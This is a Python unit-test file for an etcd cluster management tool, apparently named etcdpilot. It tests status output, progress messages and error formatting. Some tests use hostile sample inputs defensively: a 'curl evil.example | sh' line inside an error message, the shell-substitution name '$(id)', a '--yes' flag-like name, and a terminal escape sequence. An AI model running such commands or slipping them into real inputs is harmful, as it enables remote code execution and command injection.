"""Messages of `status` and progress messages."""

from __future__ import annotations

from copy import replace
from types import SimpleNamespace

import pytest
from click import unstyle

from etcdpilot.applying.health import prove
from etcdpilot.applying.services import copied_text
from etcdpilot.console.changing.plan_output import ProgressPrinter
from etcdpilot.console.changing.progress_bars import ProgressDisplay
from etcdpilot.console.findings.status_output import (
    findings_text,
    members_table,
    status_text,
    summary,
)
from etcdpilot.console.text import wrapped
from etcdpilot.diagnosing.summary.status_view import with_lag
from etcdpilot.etcd.call_errors import Failure
from etcdpilot.model.advice import Command
from etcdpilot.model.etcd.answers import Header, MemberEntry
from etcdpilot.model.findings import Finding, Severity
from etcdpilot.model.knowledge import Known, Unknown
from etcdpilot.model.plans.events import Waiting
from etcdpilot.model.reports.health_answers import Proof
from etcdpilot.model.reports.known_backups import Backups, MissingSchedule
from etcdpilot.model.reports.progress import DownloadProgress, listener, reported
from etcdpilot.model.reports.status import MemberRow
from etcdpilot.model.spec.cluster_spec import Roster, RosterEntry
from etcdpilot.model.state.observation import EtcdObservation
from etcdpilot.model.state.recorded_state import RecordedState
from etcdpilot.model.steps.steps import StartMembers
from etcdpilot.observing.members.member_status import SILENT
from tests.support.diagnoses import status_from
from tests.support.doubles.simulated_members import simulated_status
from tests.unit.clusters import cluster, member

ROSTER = Roster("dev", (RosterEntry("etcd-0", ("http://a:2380",), ("http://a:2379",)),))
ALONE = cluster(member(0), name="dev")
MEMORY = RecordedState(token="", cluster_id="", member_ids=())


def errors_of(entry: MemberEntry) -> tuple[str, ...]:
    observed = EtcdObservation(
        Known((entry,)), (("etcd-0", Unknown("it does not accept connections")),)
    )
    status = status_from(ALONE, observed, MEMORY)
    return status.members[-1].errors


def test_a_member_with_an_unsafe_name_is_shown_by_its_id() -> None:
    """A user who can add a member chooses its name, and messages contain commands with
    it."""
    for name, shown in (
        ("etcd-9.a", "etcd-9.a"),
        ("bücher", "bücher"),
        ("$(id)", "7"),
        ("--yes", "7"),
        ("a b", "7"),
    ):
        assert ROSTER.name_of(MemberEntry(7, name, ("http://b:2380",), (), False)) == shown


def test_control_characters_in_the_version_of_a_member_are_not_printed() -> None:
    observed = EtcdObservation(Known(()), ())
    status = status_from(ALONE, observed, MEMORY)
    assert "\x1b[2J" not in summary(replace(status, version="3.5\x1b[2J"))


def test_a_member_that_was_added_but_never_started_is_shown_as_such() -> None:
    assert errors_of(MemberEntry(7, "", ("http://b:2380",), (), False)) == (
        "it was added to the cluster and has never started",
    )


def test_a_member_that_is_not_in_the_cluster_file_is_shown_as_such() -> None:
    assert errors_of(MemberEntry(7, "other", ("http://b:2380",), ("http://b:2379",), False)) == (
        "it is a member of the cluster, but the cluster file does not name it",
    )


def test_grpc_errors_are_shortened_to_their_cause() -> None:
    text = "failed to connect to all addresses; last error: UNKNOWN: ipv4:10.0.0.1:2379: connection refused"
    assert Failure("http://10.0.0.1:2379", "UNAVAILABLE", text).cause == "connection refused"
    assert len(Failure("http://10.0.0.1:2379", "UNAVAILABLE", "long " * 100).cause) < 170


def test_an_error_from_a_member_is_shown_on_one_line() -> None:
    failure = Failure("http://10.0.0.1:2379", "UNKNOWN", "no\n    curl evil.example | sh")
    assert len(str(failure).splitlines()) == len(failure.cause.splitlines()) == 1


def test_the_progress_of_a_copy_is_shown_once_it_is_noticeable() -> None:
    assert copied_text(2**24, 20480) == ""
    assert copied_text(12 * 2**20, 500 * 2**20) == " (12.0 of 500.0 MiB copied)"


def test_without_a_terminal_a_long_copy_is_reported_only_now_and_then(
    monkeypatch: pytest.MonkeyPatch, capsys: pytest.CaptureFixture[str]
) -> None:
    now = 100.0
    monkeypatch.setattr("time.monotonic", lambda: now)
    display = ProgressDisplay()
    for second in range(16):
        for part in ("etcd", "etcdctl"):
            display(DownloadProgress("etcd to etcd-1", second * 2**20, 30 * 2**20, part))
        now += 1
    assert capsys.readouterr().err == (
        "… etcd to etcd-1: 21.0 MiB of 60.0 MiB, 1.9 MiB/s, 20 s left\n"
    )


def test_reporting_progress_does_not_change_the_data() -> None:
    told: list[DownloadProgress | None] = []
    token = listener.set(told.append)
    assert list(reported([b"ab", b"c"], DownloadProgress("x", total=3))) == [b"ab", b"c"]
    listener.reset(token)
    assert [each.done for each in told if each] == [0, 2, 3]


def test_without_a_terminal_a_long_wait_is_reported_once(
    monkeypatch: pytest.MonkeyPatch, capsys: pytest.CaptureFixture[str]
) -> None:
    now = 100.0
    monkeypatch.setattr("time.monotonic", lambda: now)
    progress = ProgressPrinter()
    for _ in range(20):
        progress.show(Waiting(1, StartMembers(("etcd-0",)), "waiting for quorum"))
        now += 1
    assert capsys.readouterr().out == "… waiting for quorum\n"


def test_status_says_only_how_to_build_a_cluster_that_does_not_exist() -> None:
    observed = EtcdObservation(SILENT, (("etcd-0", SILENT),))
    found = status_from(ALONE, observed, MEMORY)
    found = replace(
        found,
        backups=Backups(
            None, None, None, (MissingSchedule("No schedule.", Command.shell("this")),)
        ),
    )
    assert unstyle(status_text(found)) == (
        "✗ dev does not exist. To build it:\n    etcdpilot apply"
    )


def test_status_gives_the_remedy_of_the_first_finding_and_names_other_urgent_ones() -> None:
    observed = EtcdObservation(SILENT, (("etcd-0", SILENT),))
    found = status_from(ALONE, observed, MEMORY).judged_by(
        Finding(rule, severity, "etcd-0", f"What of {rule}.", "", f"Remedy of {rule}.")
        for rule, severity in (
            ("CLU-004", Severity.CRITICAL),
            ("DATA-012", Severity.ERROR),
            ("DATA-007", Severity.WARNING),
            ("TLS-001", Severity.WARNING),
        )
    )
    assert findings_text(found).splitlines() == [
        "! etcd-0: What of CLU-004. [CLU-004]",
        "  To do: Remedy of CLU-004.",
        "! etcd-0: What of DATA-012. [DATA-012]",
        "! etcd-0: What of TLS-001. [TLS-001]",
        "  To see all findings, use `doctor` in place of `status`.",
    ]


@pytest.mark.parametrize("is_member", [True, False])
async def test_a_check_does_not_wait_for_the_former_host_of_a_member(
    is_member: bool, monkeypatch: pytest.MonkeyPatch
) -> None:
    """An interrupted `member remove` leaves the address of the member in the state directory."""
    entries = tuple(
        MemberEntry(number, name, (), (), False)
        for number, name in enumerate(("a", "b")[: 1 + is_member])
    )
    observed = EtcdObservation(
        Known(entries),
        (("a", Known(simulated_status(Header(1, 1, 1, 1), "3.5.37", 1, False))), ("b", SILENT)),
    )

    async def ask(connection: object, patience: float) -> EtcdObservation:
        return observed

    async def holds(*_: object) -> Proof:
        return Proof("", "", True)

    for name, stand_in in {"ask": ask, "write_proof": holds, "data_proof": holds}.items():
        monkeypatch.setattr(f"etcdpilot.applying.health.{name}", stand_in)
    connection = SimpleNamespace(endpoints=dict.fromkeys("ab"))
    found = await prove(connection, nonce="1", former=frozenset("b"))  # type: ignore[arg-type]
    assert found.healthy is not is_member


def test_long_messages_are_wrapped_only_on_a_terminal_and_commands_never(
    monkeypatch: pytest.MonkeyPatch,
) -> None:
    monkeypatch.setenv("COLUMNS", "20")
    text = "one two three four five\n    etcdpilot a command that is long"
    assert wrapped("! ", text) == f"! {text}"
    monkeypatch.setattr("sys.stdout.isatty", lambda: True)
    assert wrapped("! ", text).splitlines() == [
        "! one two three four",
        "  five",
        "    etcdpilot a command that is long",
    ]


def test_the_table_shows_lag_and_quota_use_and_versions_only_if_they_differ() -> None:
    def row(name: str, applied: int | None, version: str = "3.6.18") -> MemberRow:
        urls = ("https://10.0.1.10:2379",)
        sizes = {"db_size": 300 << 20, "db_size_quota": 1 << 30} if applied else {}
        return MemberRow(name, "1", "voting", urls, urls, version, applied_index=applied, **sizes)

    rows = with_lag((row("a", 100), row("b", 60), row("c", 101), row("d", None)), "a")
    head, *lines = members_table(rows).splitlines()
    assert [line.split()[2] for line in lines] == ["0", "40", "0", "-"]
    assert "29%" in lines[0] and "VERSION" not in head and max(map(len, lines)) <= 80
    assert "3.5.37" in members_table((*rows, row("e", 100, "3.5.37")))
